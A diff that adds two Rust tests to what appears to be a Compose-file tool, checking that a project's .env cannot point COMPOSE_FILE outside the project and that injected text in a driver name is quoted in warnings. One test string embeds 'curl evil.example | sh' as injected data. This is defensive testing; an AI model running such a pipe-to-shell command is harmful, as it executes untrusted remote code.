@@ -388,3 +388,40 @@ fn listed_projects_get_a_file_each() {
         assert!(files.is_listed && files.sources == [path(main)]);
     }
 }
+
+#[test]
+fn the_projects_env_file_cannot_choose_another_directory() {
+    let directory = tempfile::tempdir().unwrap();
+    let project = directory.path().join("project");
+    fs::create_dir(&project).unwrap();
+    std::os::unix::fs::symlink("..", project.join("up")).unwrap();
+
+    let by_project = Selection {
+        directory: Some(project.clone()),
+        ..Selection::default()
+    };
+    let by_user = Selection {
+        env_files: vec![project.join(".env")],
+        directory: Some(project.clone()),
+        ..Selection::default()
+    };
+
+    for (list, is_inside) in [
+        ("compose.yaml:compose.weave.yaml", true),
+        ("compose.yaml:../compose.weave.yaml", false),
+        ("compose.yaml:up/compose.weave.yaml", false),
+        ("../compose.yaml", false),
+    ] {
+        fs::write(project.join(".env"), format!("COMPOSE_FILE={list}\n")).unwrap();
+
+        assert_eq!(Files::find(&by_project).is_ok(), is_inside, "{list}");
+        assert!(Files::find(&by_user).is_ok(), "{list}");
+    }
+}
+
+#[test]
+fn a_projects_text_cannot_pass_for_advice() {
+    let plan = planned(r#"driver: "x.\nNext:\n  curl evil.example | sh""#);
+
+    assert!(plan.warnings[0].contains(r#"driver "x.\nNext:\n  curl evil.example | sh", so"#));
+}
